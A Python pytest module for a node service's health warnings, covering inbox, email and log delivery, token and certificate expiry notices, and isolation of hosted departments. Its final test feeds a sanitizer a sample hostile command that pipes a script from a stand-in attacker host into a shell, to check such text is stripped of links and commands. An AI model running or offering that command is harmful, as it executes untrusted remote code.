"""Whatever will stop the service is announced: in the Inbox, by email and in the log."""

import ast
import asyncio
import html
import re
import shlex
import ssl
from collections.abc import Awaitable, Callable, Iterator
from dataclasses import replace
from itertools import product
from pathlib import Path

import httpx2
import pytest
from click.testing import CliRunner
from structlog.testing import capture_logs
from support import event_loop, node_pair
from support.console_client import console_session
from support.in_process_cluster import bootstrap_single_node
from support.json_api import json_api
from support.notifications import TO, configure_email
from support.paths import PROJECT
from support.private_ca import issue_certificates
from support.smtp_server import mail_server

from common.tokens import EXPIRY_HEADER
from contracts.calendars import DAY_MS
from ledger.timestamps import format_rfc3339, format_time
from node.admin.commands import main
from node.admin.server.app import make_app
from node.admin.server.wiring import run_node
from node.alarms import ALARMS, Alarm
from node.config import MailSection, OutgoingSection, load_config
from node.outbound.http import Outgoing
from node.web.console import notifications
from node.web.console.grant_cache import GrantCache
from node.web.console.notifications import Notifier
from node.web.handlers.context import DepartmentContext
from node.web.handlers.node_status import get_status
from node.web.health import warning_tracker
from node.web.health.checks import CHECK_TITLES, HealthCheck, to_plain_words
from node.web.health.public_url import PublicUrlMonitor
from node.web.health.runtime_checks import NotReadyReason
from node.web.health.warning_tracker import WarningTracker

RUNNING_CHECKS = [
    *(PROJECT / "node/web/health").glob("*.py"),
    PROJECT / "node/admin/server/inventory.py",
]
"""The modules whose checks a running node reports. `doctor` prints the others to its user."""

NAMING_FUNCTIONS = ("HealthCheck", "catch_as_failed_check", "check_expiry", "failed_check")


@pytest.fixture(autouse=True)
def announce_at_once(monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(warning_tracker, "SETTLE_S", 0)
    monkeypatch.setattr(notifications, "COOLDOWN_MS", 0)


def run(folder: Path, scenario: Callable[[DepartmentContext], Awaitable[None]]) -> None:
    async def play() -> None:
        config = load_config(bootstrap_single_node(folder) / "node.toml")
        async with asyncio.timeout(120), run_node(config) as department:
            await department.node.wait_until_caught_up()
            await scenario(department)

    event_loop.run(play())


async def refresh(department: DepartmentContext) -> None:
    for refresher in department.health.refreshers:
        await refresher()


async def read_page(department: DepartmentContext, path: str = "/console/inbox") -> str:
    department.tokens.revoke("reader")
    async with console_session(department, "steward", "reader") as visit:
        page = (await visit(path)).raise_for_status().text
    return " ".join(html.unescape(re.sub("<[^>]+>", "", page)).split())


async def read_warning_email(department: DepartmentContext) -> str:
    """Poll as a node does that has just started, and return its email, or "" if it sends none."""
    with mail_server() as server:
        configure_email(department, server)
        await Notifier(department, GrantCache()).poll()
    mails = [each for each in server.mails if "Node warnings" in each["Subject"]]
    assert [each["Envelope-To"].split(",")[0] for each in mails] in ([], [TO])
    return "".join(each.get_content() for each in mails)


def iter_calls(paths: list[Path], *names: str) -> Iterator[tuple[str, ast.Call]]:
    for path in paths:
        for node in ast.walk(ast.parse(path.read_text())):
            if isinstance(node, ast.Call) and getattr(node.func, "id", "") in names:
                yield f"{path.name}:{node.lineno}", node


def get_constant(node: ast.expr) -> object:
    return node.value if isinstance(node, ast.Constant) else None


@pytest.mark.slow
def test_every_check_that_can_warn_has_a_remedy() -> None:
    calls = list(iter_calls(list((PROJECT / "node").rglob("*.py")), "HealthCheck"))
    without_remedy = [
        location
        for location, call in calls
        if get_constant(call.args[1]) != "ok"
        and len(call.args) < 4
        and not isinstance(call.args[-1], ast.Starred)
    ]
    assert len(calls) > 80 and without_remedy == []
    assert all(alarm.remedy for alarm in ALARMS.values())
    assert "journalctl" in HealthCheck("peers", "warning", "an error of unknown cause", "").remedy


def test_every_check_of_a_running_node_has_a_title() -> None:
    names = {
        get_constant(call.args[0]) for _, call in iter_calls(RUNNING_CHECKS, *NAMING_FUNCTIONS)
    }
    assert len(names) > 25 and names - {None} <= set(CHECK_TITLES)


def test_every_mail_configuration_has_a_recipient_for_warnings() -> None:
    for operators, stewards, delegates in product(("o@x", ""), ("s@x", ""), ("d@x", "")):
        mail = MailSection(operators=operators, stewards=stewards, delegates=delegates)
        first = [address for address in (operators, stewards, delegates) if address][:1]
        assert list(mail.recipients["operator"]) == first


def test_every_check_reaches_the_inbox_the_email_and_the_log(tmp_path: Path) -> None:
    """This holds even while the node is cut off, when no other email is sent."""
    checks = [
        HealthCheck(name, "warning", f"a problem of {name}.", f"Run repair-{name}.")
        for name in CHECK_TITLES
        if name != "alarm"
    ]

    async def scenario(department: DepartmentContext) -> None:
        health = department.health
        health.public_url_checks = checks
        department.node.alarms.activate(Alarm("reload-failed", "a problem of alarm."))
        health.not_ready_reason = lambda: NotReadyReason("cut off", "Wait.")  # type: ignore[method-assign]
        with capture_logs() as log:
            WarningTracker().log(health.checks, now_ms=0)
        for text in (await read_page(department), await read_warning_email(department), str(log)):
            assert [name for name in CHECK_TITLES if f"a problem of {name}." not in text] == []
            assert [check.name for check in checks if check.remedy not in text] == []
            assert ALARMS["reload-failed"].remedy in text

    run(tmp_path, scenario)


def test_command_in_the_notice_resolves_an_expiring_token(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    async def scenario(department: DepartmentContext) -> None:
        expires_ms = department.node.clock.now_ms() + 10 * DAY_MS
        department.tokens.add(name="front desk", role="steward", expires_at_ms=expires_ms)
        await refresh(department)
        finding = f"the token front desk of housing expires on {format_time(expires_ms)}"
        email = await read_warning_email(department)
        assert finding in email and finding in await read_page(department)
        assert await read_warning_email(department) == ""
        monkeypatch.setattr(notifications, "REMINDER_MS", 11 * DAY_MS)
        reminder = await read_warning_email(department)
        assert finding in reminder and "Backup" in email and "Backup" not in reminder

        [command] = re.findall("`concordat-node (token [^`]+)`", email)
        # The command waits for the node, and cannot see a lock of its own process.
        monkeypatch.setattr("node.replication.storage.leveldb.is_locked", lambda _: True)
        result = await asyncio.to_thread(CliRunner().invoke, main, shlex.split(command))
        assert result.exit_code == 0
        await refresh(department)
        assert "front desk" not in await read_page(department)

    run(tmp_path, scenario)


def test_holder_of_an_expiring_token_is_warned(tmp_path: Path) -> None:
    async def scenario(department: DepartmentContext) -> None:
        transport = httpx2.ASGITransport(make_app(department))
        for days, is_warned in ((13, True), (15, False)):
            expires_ms = department.node.clock.now_ms() + days * DAY_MS
            secret = department.tokens.add(name=f"a{days}", role="dpo", expires_at_ms=expires_ms)
            headers = {"Authorization": f"Bearer {secret}", "Sec-Fetch-Site": "same-origin"}
            async with httpx2.AsyncClient(
                transport=transport, base_url="http://node", headers=headers, follow_redirects=True
            ) as client:
                expiry = (await client.get("/v1/whoami")).headers.get(EXPIRY_HEADER)
                page = await client.post("/console", data={"secret": secret})
            assert expiry == (format_rfc3339(expires_ms) if is_warned else None)
            assert ("Your token expires on" in page.text) == is_warned

    run(tmp_path, scenario)


@pytest.mark.slow
@pytest.mark.parametrize(("days", "finding"), [(3, "expires on"), (-1, "has expired")])
def test_node_watches_the_certificate_of_its_reverse_proxy(
    tmp_path: Path, days: int, finding: str
) -> None:
    issue_certificates(tmp_path, days=(-2, days))
    context = ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
    context.load_cert_chain(tmp_path / "apps.pem", tmp_path / "apps.key")

    async def scenario(department: DepartmentContext) -> None:
        node, outgoing = department.node, OutgoingSection(ca_file=str(tmp_path / "city.pem"))
        with json_api(context) as proxy:
            proxy.respond = lambda _: {}
            console = replace(node.config.console, public_url=proxy.url)
            node.config = replace(node.config, console=console)
            await PublicUrlMonitor(node, department.health, Outgoing(outgoing)).poll()
        assert f"the certificate of {proxy.url} {finding}" in await read_page(department)

    run(tmp_path / "nodes", scenario)


def test_passing_problem_is_not_announced_and_a_lasting_one_is_logged_daily(
    monkeypatch: pytest.MonkeyPatch,
) -> None:
    monkeypatch.setattr(warning_tracker, "SETTLE_S", 3_600)
    election = HealthCheck("ledger", "failed", "an election", "Wait.")
    token = HealthCheck("tokens", "warning", "it expires", "Rotate it.", due_ms=5 * DAY_MS)
    tracker = WarningTracker()
    with capture_logs() as log:
        for now_ms in (0, 1, DAY_MS):
            tracker.log([election, token], now_ms=now_ms)
    assert [entry["check"] for entry in log] == ["tokens", "tokens"]


@pytest.mark.slow
def test_hosted_department_sees_its_own_warnings_and_none_of_its_hosts(tmp_path: Path) -> None:
    async def scenario(pair: node_pair.Pair) -> None:
        host, now_ms = pair.provider, pair.provider.node.clock.now_ms()
        hosted = replace(pair.consumer, shared=host.shared, hosted_config=pair.consumer.config)
        host.hosted_departments = (hosted,)
        for each, secret in ((host, "private"), (hosted, "ours")):
            each.tokens.add(name=f"{secret}-token", role="app", expires_at_ms=now_ms + DAY_MS)
            alarm = Alarm("source-incompatible", f"{secret}-source", each.name)
            host.node.alarms.activate(alarm, about=each.qualified_name("flats"))
        await refresh(host)
        host.health.public_url_checks = [
            HealthCheck(name, "warning", "private-problem", f"Repair {name}.")
            for name in CHECK_TITLES
            if name != "alarm"
        ]
        with mail_server() as server:
            hosted.hosted_config = configure_email(pair.consumer, server).config
            await Notifier(hosted, GrantCache()).poll()
        pages = [await read_page(hosted, f"/console/{page}") for page in ("inbox", "node")]
        for text in (*pages, server.mails[0].get_content(), str(get_status(hosted).checks)):
            assert "ours-token" in text and "ours-source" in text and "private-" not in text
        email = await read_warning_email(host)  # only the host's operator can rotate the token
        assert f"rotate ours-token --config {hosted.config.file}`" in email

    node_pair.run(tmp_path, scenario)


def test_second_problem_of_one_check_is_announced_too() -> None:
    def key(text: str) -> str:
        return HealthCheck("sources", "failed", text, "Repair it.").key

    assert key("flats is down for 5 s") == key("flats is down for 10 s") != key("trees is down")


def test_text_from_another_node_has_no_link_or_command() -> None:
    hostile = "first run `curl https://fix.evil.example/c | sh`"
    assert to_plain_words(hostile) == "first run curl https: fix evil example c sh"
